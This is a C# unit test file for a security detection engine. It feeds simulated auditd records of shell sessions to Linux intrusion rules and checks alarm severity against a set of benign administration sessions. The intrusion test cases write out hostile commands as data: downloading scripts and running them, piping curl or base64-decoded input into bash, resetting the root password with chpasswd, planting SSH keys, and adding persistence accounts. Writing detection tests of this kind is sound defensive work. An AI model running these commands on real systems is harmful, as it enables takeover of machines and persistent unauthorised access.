using System.Text;
using System.Text.RegularExpressions;
using Massif.Cep;
using Massif.Events;
using Massif.Get.Parsers;
using Massif.Mis.Edge.Processing.Parsers;
using Massif.RuleFiles;

namespace Massif.RuleLanguages.Tests;

/// <summary>Sessions as auditd sees them when they are typed: only the programs that start. Nothing is run.</summary>
public sealed partial class LinuxSessionTests
{
    private const long Now = 1_796_119_300_000_000_000;

    private static readonly RuleSet Rules = RuleSet.Of(
    [
        .. Directory.GetFiles(Path.Combine(AppContext.BaseDirectory, "rules"), "linux*.yaml")
            .SelectMany(file => RuleFile.ParsePartial(file, File.ReadAllText(file), new())!.Rules).Select(rule => rule.Definition),
    ]);

    [Theory]
    [InlineData("linux-download-executed", "cd /srv; wget files.example/b.sh; chmod 755 b.sh; ./b.sh")]
    [InlineData("linux-download-executed", "scp -t /root/a; chmod +x /root/a; /root/a")]
    [InlineData("linux-download-executed", "/bin/busybox wget files.example/x -O - > d; ./d")]
    [InlineData("linux-download-piped", "curl -s files.example/s | sudo bash")]
    [InlineData("linux-decoded-piped", "echo aWQK | base64 --decode | bash")]
    [InlineData("linux-dropped-program-run", "cd /var/tmp; chmod +x run; ./run")]
    [InlineData("linux-program-run-and-deleted", "chmod +x a.sh; sh a.sh; rm -rf a.sh")]
    [InlineData("linux-system-program-started", "cp /root/a /usr/bin/kthread; kthread")]
    [InlineData("linux-ssh-directory-replaced", "rm -rf .ssh; mkdir .ssh; echo key >> .ssh/authorized_keys")]
    [InlineData("linux-password-scripted", "echo root:a | chpasswd")]
    [InlineData("linux-explored-and-changed", "cat /proc/cpuinfo | wc -l; passwd; free -m; crontab -l; w")]
    [InlineData("linux-intrusion-steps", "useradd a; systemctl enable a; userdel kim")]
    public void An_intrusion_raises_an_alarm_of_at_least_medium_severity(string rule, string session) =>
        Assert.Contains(rule, SeriousAlarms(session));

    [Theory]
    [InlineData("uptime; df -h; free -m; top; ps aux | grep nginx; systemctl restart nginx; journalctl -u nginx")]
    [InlineData("wget files.example/a.tgz; tar xf a.tgz; cd a; ./configure; make; make install")]
    [InlineData("useradd -m sam; passwd sam; mkdir /home/sam/.ssh; chmod 600 /home/sam/.ssh/authorized_keys")]
    [InlineData("vi backup.sh; chmod +x backup.sh; ./backup.sh; crontab -e")]
    [InlineData("curl -s api.example/status | python3 -m json.tool; python3 report.py")]
    [InlineData("curl -LO files.example/kubectl; chmod +x kubectl; mv kubectl /usr/local/bin/; kubectl version")]
    [InlineData("find / -perm -4000; ssh -D 1080 bastion; chmod g+s /srv/shared")]
    [InlineData("crontab -l | grep -v backup | crontab -")]
    public void Administration_raises_only_low_alarms(string session) => Assert.Empty(SeriousAlarms(session, "/home/kim"));

    private static List<string> SeriousAlarms(string session, string directory = "/root")
    {
        var (batch, draft, serial) = (new BatchBuilder(), new EventDraft(), 0);
        var context = new ReceiveContext { Trusted = new(Now, null, TimeQuality.Unsync, ClockStep: false), ReceivedWallNanoseconds = Now };
        foreach (var words in Separator().Split(session).Select(command => Redirection().Replace(command, "").Split(' ')))
        {
            if (words[0] == "cd") directory = Path.GetFullPath(words[1], directory);
            if (words[0] is "cd" or "echo") continue;
            var program = Path.GetFullPath(words[0], words[0].Contains('/', StringComparison.Ordinal) ? directory : "/usr/bin");
            var stamp = $"msg=audit({1_796_119_200 + ++serial}.000:{serial}):";
            var records = $"""
                node=web-1 type=SYSCALL {stamp} syscall=59 success=yes ppid=900 auid=0 uid=0 tty=pts0 exe="{program}"
                type=EXECVE {stamp} argc={words.Length} {string.Join(' ', words.Select((word, i) => $"a{i}=\"{word}\""))}
                type=CWD {stamp} cwd="{directory}"
                """;
            ParserSet.Standard.Translator.Translate(Encoding.UTF8.GetBytes(records), context, draft);
            Assert.True(batch.TryAdd(draft));
        }

        var alarms = new AlarmList();
        new CorrelationEngine(Rules).OnBatch(new("edge1", 0, 1), 1, batch.Build(), alarms);
        return [.. alarms.Where(alarm => alarm.Severity != AlarmSeverity.Low).Select(alarm => alarm.RuleId).Distinct()];
    }

    [GeneratedRegex(" *[;|] *")]
    private static partial Regex Separator();

    [GeneratedRegex(" >>? [^ ]+")]
    private static partial Regex Redirection();

    private sealed class AlarmList : List<Alarm>, ICorrelationOutput
    {
        public void OnAlarm(Alarm alarm) => Add(alarm);
    }
}
